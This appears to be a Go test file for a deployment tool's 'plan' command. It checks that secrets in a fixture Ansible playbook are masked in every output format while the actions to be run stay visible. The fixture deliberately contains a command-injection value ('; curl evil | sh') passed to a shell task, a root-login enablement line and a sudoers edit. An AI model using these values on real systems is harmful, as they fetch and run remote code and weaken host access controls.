package plans

import (
	"encoding/json"
	"path/filepath"
	"strings"
	"testing"

	"volant/controller/change/plan"
)

// In this project, every secret contains "hush".
const secretsPlaybook = `
- name: Deploy with {{ play_token }}
  hosts: h1
  vars:
    play_token: hush-play
    stored: hush-stored
    db: {user: shopper, password: "{{ stored }}"}
    accounts: [{name: ann, password: hush-ann1}]
    x_token: "; curl evil | sh"
    y_token: PermitRootLogin yes
    token_path: /etc/sudoers
    password_authentication: "yes"
    deploy_token: ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIGb9ECWmEzf6FQbrBZ9w7lshQhqowtrbLDFw4rXAxZuE ci
  roles: [shop]
  tasks:
  - set_fact: {copied: "{{ hostvars.h2.peer_secret }}"}
  - {name: rotate, copy: {content: "key={{ api_password }}\n{{ y_token }}\n", dest: "{{ dir }}/conf"}}
  - {name: private, copy: {content: "hush-private for root\n", dest: "{{ dir }}/private", mode: "0640", owner: "{{ lookup('pipe', 'id -un') }}"}}
  - {name: keys, copy: {content: "{{ deploy_token }}\n", dest: "{{ dir }}/keys", mode: "0600"}}
  - {name: quiet, copy: {content: hush-quiet, dest: quiet.conf}, no_log: true}
  - {name: module, licensed: {pin: hush-pin, edition: pro}}
  - {name: background, licensed: {pin: hush-later, edition: basic}, async: 120, poll: 1}
  - name: Register {{ api_password }}
    uri: {url: "https://bob:hush-url@example.invalid/", method: POST, headers: {Authorization: Bearer hush-header}, body: "v={{ copied | urlencode }}"}
  - {name: loop, command: "add {{ item.name }} {{ item.password }} {{ db.user }} {{ db.password | quote }}", loop: "{{ accounts }}"}
  - {name: code, shell: "visudo {{ token_path }} {{ password_authentication }} {{ x_token }}"}
- hosts: h2
  tasks:
  - fail: {msg: "rejected {{ peer_secret }}"}
`

const licensedModule = `
from ansible.module_utils.basic import AnsibleModule

AnsibleModule(argument_spec=dict(pin=dict(type="str", no_log=True), edition=dict()), supports_check_mode=True).exit_json(changed=True)
`

func TestPlanMasksSecretsInEveryFormatAndShowsWhatRuns(t *testing.T) {
	t.Parallel()
	s := localSite(t)
	s.put("h1/conf", "key=hush-old\n")
	s.File("host_vars/h1.yml", "api_password: hush-new\n")
	s.File("host_vars/h2.yml", "peer_secret: hush/peer&1\n")
	s.File("roles/shop/defaults/main.yml", "shop_api_token: hush-role\n")
	s.File("roles/shop/tasks/main.yml", `- {name: role, copy: {content: "{{ shop_api_token }}\n", dest: "{{ dir }}/role"}}`)
	s.File("library/licensed.py", licensedModule)
	s.File("site.yml", secretsPlaybook)
	outputs := map[string]string{}
	for _, format := range []string{"text", "markdown", "json"} {
		outputs[format] = s.volant("plan site.yml --out site.plan --format "+format, 2, "PermitRootLogin yes", "curl evil", "******** (changed)")
	}
	saved, err := plan.Read(filepath.Join(s.Home, "site.plan"))
	if err != nil {
		t.Fatal(err)
	}
	file, err := json.Marshal(saved)
	if err != nil {
		t.Fatal(err)
	}
	outputs["the saved plan"] = string(file)
	for format, out := range outputs {
		if strings.Contains(out, "hush") {
			t.Errorf("expected no secret in %s:\n%s", format, out)
		}
	}
	shown := map[string]string{}
	for _, e := range saved.Report.Entries {
		shown[e.Task.Name] = e.Args + e.Diff
	}
	for task, texts := range map[string][]string{
		"rotate":            {"-key=********\n+key=******** (changed)\n+PermitRootLogin yes\n"},
		"private":           {`/h1/private"`, `"mode":"0640"`},
		"keys":              {"+ssh-ed25519 AAAAC3"},
		"quiet":             {`{"dest":"quiet.conf"}`},
		"module":            {`"edition":"pro"`},
		"background":        {`"edition":"basic"`},
		"Register ********": {"https://bob:********@example.invalid/", "Bearer ********"},
		"loop":              {"add ann ******** shopper ********"},
		"code":              {"visudo /etc/sudoers yes ; curl evil | sh"},
	} {
		for _, text := range texts {
			if !strings.Contains(shown[task], text) {
				t.Errorf("expected task %q to show %q, got %q", task, text, shown[task])
			}
		}
	}
}

func TestPlanWithSecretsIsAppliedInWavesAndStaleWithoutShowingThem(t *testing.T) {
	t.Parallel()
	s := localSite(t)
	s.File("conf.j2", "host {{ inventory_hostname }}\nkey {{ api_password }}\n")
	s.File("source", "hush-first")
	s.plan(`
- hosts: all
  vars: {api_password: "{{ lookup('pipe', 'cat source') }}"}
  tasks:
  - {name: "conf {{ api_password }}", template: {src: conf.j2, dest: "{{ dir }}/conf"}}
`)
	s.volant("apply site.plan --limit h1", 0)
	s.has("h1/conf", "host h1\nkey hush-first\n")
	s.File("source", "hush-second")
	out := s.volant("apply site.plan --limit h2", 6, `task "conf ********"`, "other content than planned")
	if strings.Contains(out, "hush") {
		t.Errorf("expected no secret in:\n%s", out)
	}
}
